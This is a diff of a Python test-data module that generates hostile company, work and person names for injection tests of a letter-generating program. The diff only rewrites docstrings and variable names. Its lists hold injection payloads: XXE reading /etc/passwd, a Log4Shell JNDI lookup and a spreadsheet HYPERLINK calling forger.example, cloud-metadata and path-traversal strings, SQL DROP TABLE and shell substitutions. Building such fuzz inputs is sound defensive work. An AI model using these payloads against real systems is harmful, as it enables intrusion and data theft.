@@ -1,6 +1,6 @@
-"""Five hundred names that somebody might give a company, a work or a person to make a letter do something.
+"""Five hundred hostile company, work and person names, for injection tests of the letter.
 
-Made from a few lists, and always the same. Whoever adds a trick adds a line.
+The names are generated deterministically from the lists below. To cover a new attack, add an entry.
 """
 
 import random
@@ -16,20 +16,20 @@ MARKUP = (
     "<para><font size=40>{}", "{} <!-- ", "]]>{}", "&lt;{}&gt;", "&#0;{}", "&{};", "<{}", "{}</para>", "<script>alert('{}')</script>",
     "<?xml version='1.0'?><!DOCTYPE a [<!ENTITY b SYSTEM 'file:///etc/passwd'>]><a>&b;</a>{}", '<onDraw name="{}"/>', "*{}*", "^[{}]", "\\{}\\",
 )  # fmt: skip
-"""ReportLab's own little language, XML, and the marks of our letters."""
+"""ReportLab's paragraph markup, XML, and the letter's own markup."""
 
 PDF = (
     "{}) Tj ET", "({}", "{}\\", "\\051 {}", "endstream endobj {}", "%%EOF {}", "startxref 0 {}", "1 0 obj << {} >>", "/ByteRange [0 1 2 3] {}",
     "{} /ByteRange", "/Contents <00> {}", "(record.{}.json)", "xref {}", "trailer << /Root 1 0 R >> {}", "BDC {} EMC",
 )  # fmt: skip
-"""Words by which a PDF is read."""
+"""PDF syntax and keywords."""
 
 COMMANDS = (
     '=HYPERLINK("http://forger.example","{}")', "@SUM({})", "-1+{}", "+{}", "%s%n{}", "${{jndi:ldap://forger.example/{}}}", "{{{{ {} }}}}", "{{0}}{}",
     "../../../etc/{}", "C:\\{}\\NUL", "\\\\forger.example\\{}", "file:///etc/{}", "http://169.254.169.254/{}", "'; DROP TABLE member; -- {}", "`{}`", "$({})",
     "{} | Second, Inc.", "{}, Inc. and 35 others", '"{}"', "'{}'",
 )  # fmt: skip
-"""For spreadsheets, templates, shells, file systems and databases; and for readers of lists."""
+"""Injection into spreadsheets, templates, shells, file paths, SQL and lists of names."""
 
 CONTROLS = [chr(code) for code in (*range(0x20), *range(0x7F, 0xA0))]
 BIDI = [chr(code) for code in (0x61C, 0x200E, 0x200F, *range(0x202A, 0x202F), *range(0x2066, 0x206A))]
@@ -55,10 +55,10 @@ UNSEEN = [
     )
 ]
 SPACES = [char for char in map(chr, range(0x3001)) if unicodedata.category(char) == "Zs"]
-"""Inside of a name."""
+"""Characters to insert within a name."""
 
 ALIKE = str.maketrans("ABCEHIKMOPTXaceopxyi", "АВСЕНІКМОРТХасеорхуі")
-"""Latin letters and the Cyrillic ones that look like them."""
+"""A mapping from Latin letters to their Cyrillic homoglyphs."""
 GREEK = str.maketrans("ABEHIKMNOPTXYZo", "ΑΒΕΗΙΚΜΝΟΡΤΧΥΖο")
 EMOJI = ("🎬", "👩‍🎨", "🇯🇵", "👍🏽", "1️⃣", "❤️", "☎", "©", "™", "🏴‍☠️")
 
@@ -67,7 +67,7 @@ SCRIPTS = (
     "Công ty Ánh Sáng", "हिंदी चलचित्र", "தமிழ் படம்", "ქართული ფილმი", "Հայ ֆիլմ", "ልዩ ፊልም", "辻󠄀映像", "葛󠄁飾", "神󠄀田", "ﬁlm ﬂow", "Ａｏｂａ", "ｱｵﾊﾞ", "㈱青葉", "①社", "が" , "e\u0301toile",
     "Z" + "\u0301\u0323\u0330" * 20, "ß", "İstanbul", "ǅ", "ﷺ", "𝔄𝔬𝔟𝔞", "𝟙𝟚",
 )  # fmt: skip
-"""Honest names, most of them; and letters that change when they are folded."""
+"""Mostly legitimate names in many scripts, and characters that change when normalized or case-folded."""
 
 LONG = (
     "A" * 10_000,
@@ -82,22 +82,24 @@ LONG = (
 
 
 def planes(chance: random.Random) -> Iterator[str]:
-    """A character of each of the 17 planes of Unicode in turn: one that there is, then any.
+    """Yield names with a character from each of the 17 Unicode planes, alternately assigned and arbitrary.
 
-    Never a surrogate: no text in UTF-8 holds one, so no database and no CSV file does.
+    Surrogates are excluded: UTF-8 cannot encode them, so they never occur in a database or CSV file.
     """
     for number in count():
         for plane in range(sys.maxunicode // 0x10000 + 1):
-            some = [chr(plane * 0x10000 + chance.randrange(0x10000)) for _ in range(200)]
-            some = [char for char in some if unicodedata.category(char) != "Cs"]
-            there = (
-                [char for char in some if unicodedata.category(char)[0] in "LNS"] if number % 2 == 0 else []
+            candidates = [chr(plane * 0x10000 + chance.randrange(0x10000)) for _ in range(200)]
+            candidates = [char for char in candidates if unicodedata.category(char) != "Cs"]
+            assigned = (
+                [char for char in candidates if unicodedata.category(char)[0] in "LNS"]
+                if number % 2 == 0
+                else []
             )
-            yield f"Aoba {(there or some)[0]} Film"
+            yield f"Aoba {(assigned or candidates)[0]} Film"
 
 
 def all_names() -> Iterator[str]:
-    """All there are, the listed ones first, then characters of every plane without end."""
+    """Yield the listed names, then an endless series with characters from every plane."""
     for number, pattern in enumerate((*MARKUP, *PDF, *COMMANDS)):
         yield pattern.format(PLAIN[number % len(PLAIN)])
         yield pattern.format("")
@@ -111,5 +113,5 @@ def all_names() -> Iterator[str]:
 
 
 def names(most: int) -> list[str]:
-    """The first *most*, each once."""
+    """Return the first *most* distinct names."""
     return list(islice(dict.fromkeys(islice(all_names(), most * 2)), most))
